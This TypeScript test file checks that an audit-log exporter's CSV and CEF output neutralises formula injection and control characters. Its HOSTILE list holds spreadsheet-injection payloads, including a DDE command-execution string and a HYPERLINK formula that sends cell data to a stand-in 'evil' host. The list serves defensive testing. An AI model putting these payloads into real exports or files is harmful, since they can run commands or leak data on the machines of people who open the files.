import fc from 'fast-check';
import { describe, expect, it } from 'vitest';
import { cefHeader, cefLine, cefValue } from '../../../../../src/audit/rules/export/cef.ts';
import { csvField, csvRecord } from '../../../../../src/audit/rules/export/csv.ts';
import { repeats } from '../../../../runner/selection.ts';

/** Inputs known to trigger formulas, external calls or line breaks: OWASP's list and cases from the wild. */
export const HOSTILE = [
  '=1+1',
  '+1',
  '-1',
  '@SUM(1)',
  '\t=1',
  '\r=1',
  '\n=1',
  ' =1',
  "'=1",
  '\u00a0=1',
  '|calc',
  '%0a=1',
  "=cmd|' /C calc'!A0",
  '=HYPERLINK("http://evil/?"&A1)',
  '＝1+1',
  '＋1',
  '－1',
  '＠A',
  '\u200b=1',
  '\ufeff=1',
  'a"b',
  'a,b',
  'a;b',
  'x;=1+1;y',
  'x; "=1',
  ';;+1',
  'x;\u200b@A',
  ';\uff1d1',
  'a\r\nb',
  'a\u0000b',
  'a\u0085b',
  'a\u2028b',
  '\u202eevil',
  'a|b',
  'a=b',
  'a\\b',
  '\\',
  '\ud800',
];

/** A strict RFC 4180 reader. */
const readCsv = (text: string): string[][] => {
  const records: string[][] = [];
  for (const line of text.split('\r\n').slice(0, -1)) {
    const fields = [...line.matchAll(/"((?:[^"]|"")*)"(,|$)/g)];
    expect(fields.map(([whole]) => whole).join('')).toBe(line);
    records.push(fields.map(([, field = '']) => field.replaceAll('""', '"')));
  }
  return records;
};

const texts = fc.oneof(fc.string({ unit: 'binary' }), fc.constantFrom(...HOSTILE), fc.string());
const beginsFormula = (cell: string): boolean => /^[\s\u200b\ufeff"]*[=+\-@|%＝＋－＠]/u.test(cell);
/** Even if `;` splits the line into cells regardless of quotes. */
const isFormula = (field: string): boolean => field.split(';').some(beginsFormula);
const CONTROL = /[\p{Cc}\p{Cf}\p{Zl}\p{Zp}]/u;

describe('a field of CSV', () => {
  it.each(HOSTILE)('is one line and not a formula: %j', (text) => {
    const [[field = ''] = []] = readCsv(csvRecord([text]));
    expect(isFormula(field)).toBe(false);
    expect(CONTROL.test(field)).toBe(false);
  });

  it('is unchanged if harmless', () => {
    for (const text of ['', 'customer.created', '{"a":1}', '2026-11-22T10:00:00.000Z', 'Ünïcödé 漢字', "it's", 'a-b'])
      expect(csvField(text)).toBe(`"${text.replaceAll('"', '""')}"`);
  });

  it('is never a formula and never breaks its record', () => {
    fc.assert(
      fc.property(fc.array(texts, { minLength: 1, maxLength: 12 }), (fields) => {
        const [record = [], ...more] = readCsv(csvRecord(fields));
        expect(more).toEqual([]);
        expect(record).toHaveLength(fields.length);
        expect(record.filter((field) => isFormula(field) || CONTROL.test(field))).toEqual([]);
      }),
      { numRuns: repeats(500) },
    );
  });
});

describe('CEF', () => {
  it('escapes the special characters of the header and the extension', () => {
    expect(cefHeader('a|b\\c=d')).toBe('a\\|b\\\\c=d');
    expect(cefValue('a|b\\c=d\ne')).toBe('a|b\\\\c\\=d\\\\u000ae');
  });

  it('is one line of seven header fields and the extension, whatever is in it', () => {
    fc.assert(
      fc.property(texts, texts, (inHeader, inExtension) => {
        const line = cefLine({
          vendor: 'Umpire',
          product: 'umpire',
          version: '1',
          signatureId: inHeader,
          name: inHeader,
          severity: 3,
          extension: { msg: inExtension, left: null, last: 'x' },
        });
        expect(CONTROL.test(line.slice(0, -1))).toBe(false);
        expect(line.endsWith('\n')).toBe(true);
        const [version, ...fields] = line.slice(0, -1).split(/(?<=(?<!\\)(?:\\\\)*)\|/);
        expect(version).toBe('CEF:0');
        expect(fields.slice(0, 6).map((field) => field.replace(/\\([\\|])/g, '$1'))).toHaveLength(6);
        const extension = fields.slice(6).join('|');
        const keys = [...extension.matchAll(/(?<=^| )(\w+)(?<!\\)=/g)].map(([, key]) => key);
        expect(keys.filter((key) => key === 'last')).toHaveLength(1);
        expect(keys[0]).toBe('msg');
      }),
      { numRuns: repeats(500) },
    );
  });
});
